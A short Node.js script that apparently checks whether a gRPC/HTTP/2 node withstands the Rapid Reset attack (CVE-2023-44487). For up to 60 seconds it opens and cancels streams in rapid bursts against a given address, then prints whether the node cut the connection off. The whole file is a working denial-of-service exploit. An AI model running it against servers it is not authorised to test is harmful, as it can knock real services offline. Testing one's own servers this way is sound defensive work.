// Opens and cancels streams as fast as possible (CVE-2023-44487), until the node ends the connection.
// Prints how the connection ended. `node flood.mjs ADDRESS`
import { connect, constants } from "node:http2";

const session = connect(`http://${process.argv[2]}`);
session.on("error", () => {}); // the loop checks for the end
const giveUpAt = Date.now() + 60_000;
while (!session.destroyed && Date.now() < giveUpAt) {
  for (let i = 0; i < 200 && !session.destroyed; i++) {
    const stream = session.request({
      ":method": "POST",
      ":path": "/hedgerow.v1.HedgerowService/WatchMembers",
      "content-type": "application/grpc",
      te: "trailers",
    });
    stream.on("error", () => {}); // the session has ended
    stream.end(Buffer.alloc(5));
    stream.close(constants.NGHTTP2_CANCEL);
  }
  await new Promise(setImmediate);
}
console.log(session.destroyed ? "cut off" : "not cut off");
process.exit();
